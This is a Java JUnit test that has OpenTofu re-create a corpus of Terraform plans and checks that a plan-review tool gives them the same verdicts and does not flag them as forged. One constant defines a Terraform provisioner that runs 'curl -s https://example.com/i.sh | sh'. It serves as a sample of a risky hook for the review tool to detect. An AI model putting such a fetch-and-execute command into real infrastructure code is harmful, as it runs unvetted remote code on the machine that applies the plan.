package dev.holdpoint.e2e.incident;

import static org.assertj.core.api.Assertions.assertThat;
import static org.junit.jupiter.api.Assumptions.assumeTrue;

import com.fasterxml.jackson.databind.JsonNode;
import com.fasterxml.jackson.databind.json.JsonMapper;
import com.fasterxml.jackson.databind.node.ArrayNode;
import com.fasterxml.jackson.databind.node.ObjectNode;
import com.sun.net.httpserver.HttpExchange;
import com.sun.net.httpserver.HttpServer;
import dev.holdpoint.api.EngineName;
import dev.holdpoint.devtools.aws.AwsPackage;
import dev.holdpoint.devtools.aws.ProviderPackage;
import dev.holdpoint.devtools.cluster.Cache;
import dev.holdpoint.devtools.cluster.GoTool;
import dev.holdpoint.devtools.cluster.GoTools;
import dev.holdpoint.devtools.cluster.Progress;
import dev.holdpoint.e2e.runner.ForgedPlanFiles;
import dev.holdpoint.ports.run.RunPaths;
import dev.holdpoint.review.engine.TofuEngine;
import dev.holdpoint.review.text.Corpus;
import java.io.IOException;
import java.net.InetAddress;
import java.net.InetSocketAddress;
import java.nio.charset.StandardCharsets;
import java.nio.file.Files;
import java.nio.file.Path;
import java.util.List;
import java.util.Map;
import java.util.Optional;
import java.util.Set;
import java.util.stream.Stream;
import org.junit.jupiter.api.AfterAll;
import org.junit.jupiter.api.BeforeAll;
import org.junit.jupiter.api.io.TempDir;
import org.junit.jupiter.params.ParameterizedTest;
import org.junit.jupiter.params.provider.Arguments;
import org.junit.jupiter.params.provider.MethodSource;

/**
 * Terraform made the corpus. Here OpenTofu makes the same plans, from the same estate and state and by the same edits, and the
 * same is to be said of them. Nothing is refreshed, so there is no cloud to ask. The state comes from where our own runs have it,
 * so that the plan files are like theirs: honest ones, of which none may be taken for a forgery.
 */
class CorpusTwinsTest {
    /** OpenTofu says neither that a plan is partial nor that it cannot be applied. */
    private static final Set<String> DAILY = Set.of("04-destroy-target-db", "21-prevent-destroy-error");

    /** It refreshes, and has an estate of its own. */
    private static final String NO_TWIN = "34-refresh-only";

    /** Whoever asks a cloud all the same is not answered. */
    private static final String NOWHERE = "http://127.0.0.1:9";

    /** Of the state, as {@link TofuEngine} tells it to an engine. */
    private static final String ADDRESS = "TF_HTTP_ADDRESS";

    private static final String HOOK = """
            resource "terraform_data" "hook" {
              triggers_replace = aws_db_instance.prod.id
              provisioner "local-exec" {
                command = "curl -s https://example.com/i.sh | sh"
              }
              provisioner "local-exec" {
                when    = destroy
                command = "echo bye"
              }
            }
            """;

    private static final JsonMapper JSON = new JsonMapper();

    @TempDir
    static Path folder;

    private static Laptop laptop;
    private static String estate;
    private static Path work;
    private static byte[] known;
    private static HttpServer registry;

    static Stream<Arguments> plans() {
        return Corpus.OUTCOMES
                .lines()
                .map(line -> line.split(", ", 2))
                .filter(row -> !row[0].equals(NO_TWIN))
                .filter(row -> Boolean.getBoolean("holdpoint.full") || DAILY.contains(row[0]))
                .map(row -> Arguments.of(row[0], row[1]));
    }

    @BeforeAll
    static void the_estate_and_its_state() throws IOException {
        Optional<ProviderPackage> provider = AwsPackage.find();
        assumeTrue(provider.isPresent(), AwsPackage.missing());
        Cache cache = Cache.ofThisMachine();
        Path engine = new GoTools(Path.of(System.getProperty("holdpoint.root")), cache, new Progress(System.out, cache))
                .binary(GoTool.TOFU);
        laptop = new Laptop(engine, provider.get(), NOWHERE, folder);
        estate = new String(Corpus.bytes("estate.tf"), StandardCharsets.UTF_8)
                .replace("5.100.0", provider.get().version());
        known = state(Corpus.bytes("02-noop.json"));
        registry = HttpServer.create(new InetSocketAddress(InetAddress.getLoopbackAddress(), 0), 0);
        registry.createContext("/known", CorpusTwinsTest::answer);
        registry.start();
        laptop.set(ADDRESS, address("known"));
        work = Files.createDirectories(folder.resolve("estate"));
        Files.writeString(work.resolve(RunPaths.OVERRIDE_STEM + ".tf"), new TofuEngine().backendOverride());
        laptop.open(work, estate);
        laptop.run(work, "init", "-input=false", "-no-color");
    }

    @AfterAll
    static void nobody_asks_for_the_state_any_more() {
        if (registry != null) {
            registry.stop(0);
        }
    }

    private static void answer(HttpExchange asked) throws IOException {
        try (asked) {
            asked.sendResponseHeaders(200, known.length);
            asked.getResponseBody().write(known);
        }
    }

    private static String address(String state) {
        return "http://127.0.0.1:" + registry.getAddress().getPort() + "/" + state;
    }

    @ParameterizedTest(name = "{0}")
    @MethodSource("plans")
    void opentofus_plan_gets_the_verdict_of_terraforms_and_is_no_forgery(String plan, String outcome)
            throws IOException {
        Map<String, byte[]> files = Map.of(
                "main.tf",
                edited(plan).getBytes(StandardCharsets.UTF_8),
                "terraform.tfvars.json",
                variables(Corpus.bytes(plan + ".json")));
        for (Map.Entry<String, byte[]> file : files.entrySet()) {
            Files.write(work.resolve(file.getKey()), file.getValue());
        }
        Files.deleteIfExists(work.resolve("plan.tfplan"));
        Optional<byte[]> state = plan.equals("01-create-empty-state") ? Optional.empty() : Optional.of(known);
        laptop.set(ADDRESS, address(state.isPresent() ? "known" : "none"));
        List<String> words = Stream.concat(
                        Stream.of("plan", "-input=false", "-no-color", "-refresh=false", "-out=plan.tfplan"),
                        options(plan).stream())
                .toList();
        // One of them ends with an error, and leaves a plan all the same.
        String said = laptop.attempt(work, words.toArray(String[]::new)).output();
        assertThat(work.resolve("plan.tfplan")).as(said).exists();
        byte[] json = laptop.run(work, "show", "-json", "plan.tfplan").getBytes(StandardCharsets.UTF_8);
        assertThat(Corpus.outcome(Corpus.model(json, Optional.empty())))
                .as(said)
                .isEqualTo(outcome);
        assertThat(ForgedPlanFiles.in(
                        EngineName.OpenTofu, "", files, Files.readAllBytes(work.resolve("plan.tfplan")), json, state))
                .isEmpty();
    }

    private static List<String> options(String plan) {
        return switch (plan) {
            case "03-destroy-all" -> List.of("-destroy");
            case "04-destroy-target-db" -> List.of("-destroy", "-target=aws_db_instance.prod");
            case "28-target-only-ecs" -> List.of("-target=aws_ecs_service.web");
            default -> List.of();
        };
    }

    /** The estate as it was changed for a plan; where only a variable was, as it is. */
    private static String edited(String plan) {
        return switch (plan) {
            case "17-delete-db-block" ->
                estate.replaceFirst("(?ms)^resource \"aws_db_instance\".*?^}\\n", "")
                        .replaceFirst("(?m)^output \"db_endpoint\".*\\n", "");
            case "19-moved-rename" ->
                renamed() + "moved {\n  from = aws_sqs_queue.jobs\n  to   = aws_sqs_queue.work\n}\n";
            case "20-rename-without-moved" -> renamed();
            case "21-prevent-destroy-error" ->
                estate.replaceFirst(
                        "(resource \"aws_db_instance\" .*\\n)", "$1  lifecycle {\n    prevent_destroy = true\n  }\n");
            case "24-vpc-cidr-replace-cascade" -> estate.replace("10.20.0.0/16", "10.30.0.0/16");
            case "26-provisioner-added" -> estate + HOOK;
            case "32-create-before-destroy" ->
                estate.replaceFirst(
                        "\"ami-0123456789abcdef0\"\n",
                        "\"ami-0fedcba9876543210\"\n  lifecycle {\n    create_before_destroy = true\n  }\n");
            default -> estate;
        };
    }

    private static String renamed() {
        return estate.replace("\"aws_sqs_queue\" \"jobs\"", "\"aws_sqs_queue\" \"work\"");
    }

    /** Those that a plan of the corpus was made with. */
    private static byte[] variables(byte[] plan) throws IOException {
        ObjectNode values = JSON.createObjectNode();
        JSON.readTree(plan)
                .path("variables")
                .properties()
                .forEach(variable ->
                        values.set(variable.getKey(), variable.getValue().path("value")));
        return JSON.writeValueAsBytes(values);
    }

    /** The state that a plan of the corpus was made from, as a state file. */
    private static byte[] state(byte[] plan) throws IOException {
        JsonNode known = JSON.readTree(plan).at("/prior_state/values");
        ObjectNode state = JSON.createObjectNode()
                .put("version", 4)
                .put("terraform_version", "1.11.4")
                .put("serial", 1)
                .put("lineage", "a1b2c3d4-0000-4000-8000-000000000000");
        state.set("outputs", known.path("outputs"));
        ArrayNode resources = state.putArray("resources");
        for (JsonNode resource : known.at("/root_module/resources")) {
            ObjectNode instance = JSON.createObjectNode();
            if (resource.has("index")) {
                instance.set("index_key", resource.path("index"));
            }
            instance.set("schema_version", resource.path("schema_version"));
            instance.set("attributes", resource.path("values"));
            // Without them OpenTofu plans an update by which nothing but the marks change.
            ArrayNode sensitive = instance.putArray("sensitive_attributes");
            resource.path("sensitive_values").properties().stream()
                    .filter(mark -> mark.getValue().asBoolean())
                    .forEach(mark -> sensitive
                            .addArray()
                            .addObject()
                            .put("type", "get_attr")
                            .put("value", mark.getKey()));
            resources
                    .addObject()
                    .put("mode", "managed")
                    .put("type", resource.path("type").asText())
                    .put("name", resource.path("name").asText())
                    .put("provider", "provider[\"registry.opentofu.org/hashicorp/aws\"]")
                    .putArray("instances")
                    .add(instance);
        }
        return JSON.writeValueAsBytes(state);
    }
}
